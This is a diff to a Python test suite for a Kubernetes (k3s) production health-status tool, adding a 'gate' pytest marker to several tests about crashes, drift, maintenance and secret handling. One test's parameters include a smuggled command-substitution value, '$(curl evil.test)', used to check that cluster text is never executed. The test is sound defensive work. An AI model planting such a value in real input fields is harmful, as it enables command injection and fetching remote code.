@@ -73,6 +73,7 @@ def test_each_problem_is_reported_without_revealing_secrets(production: Producti
         'failed to try resolving symlinks in path "/var/log/pods/api/0.log": no such file',
     ],
 )
+@pytest.mark.gate
 def test_kubelet_error_is_not_taken_for_the_log_of_a_crash(
     production: Production, monkeypatch: pytest.MonkeyPatch, error: str
 ) -> None:
@@ -95,6 +96,7 @@ def test_old_pods_are_not_taken_for_the_new_commit(pods: int, label: str) -> Non
     assert health._pods(typed(Deployment, api)) == f"3 of 3 ready, {label} abc1234"
 
 
+@pytest.mark.gate
 def test_node_under_maintenance_raises_no_alarm(
     production: Production,
 ) -> None:
@@ -116,6 +118,7 @@ def test_node_under_maintenance_raises_no_alarm(
         {"command": "upgrade", "k3s": "$(curl evil.test)"},
     ],
 )
+@pytest.mark.gate
 def test_status_never_turns_cluster_text_into_a_command(
     production: Production, plan: dict[str, str]
 ) -> None:
@@ -129,6 +132,7 @@ def test_status_never_turns_cluster_text_into_a_command(
     assert "delete configmap node-maintenance" in screen
 
 
+@pytest.mark.gate
 def test_traefiks_new_settings_wait_for_a_restart_of_the_nodes(production: Production) -> None:
     numbers = {"desiredNumberScheduled": 3, "numberReady": 3, "updatedNumberScheduled": 1}
     traefik = {"kind": "DaemonSet", "metadata": {"name": "traefik"}, "status": numbers}
@@ -149,6 +153,7 @@ def test_traefiks_new_settings_wait_for_a_restart_of_the_nodes(production: Produ
         ("spec.template", 3, "unhealthy"),
     ],
 )
+@pytest.mark.gate
 def test_drift_is_reported_with_the_command_that_reverts_it(
     production: Production, monkeypatch: pytest.MonkeyPatch, field: str, pods: int, verdict: str
 ) -> None:
@@ -164,6 +169,7 @@ def test_drift_is_reported_with_the_command_that_reverts_it(
     assert "ops repair" in health.screen(status)
 
 
+@pytest.mark.gate
 def test_a_check_without_a_response_is_reported_with_the_other_findings(
     production: Production, monkeypatch: pytest.MonkeyPatch
 ) -> None:
@@ -194,6 +200,7 @@ def test_neither_hetzners_outage_nor_a_plaintext_secret_makes_production_unhealt
     assert TOKEN not in health.screen(status)
 
 
+@pytest.mark.gate
 def test_without_a_cluster_status_shows_urls_and_lost_versus_unreachable_servers(
     production: Production, tmp_path: Path, monkeypatch: pytest.MonkeyPatch
 ) -> None:
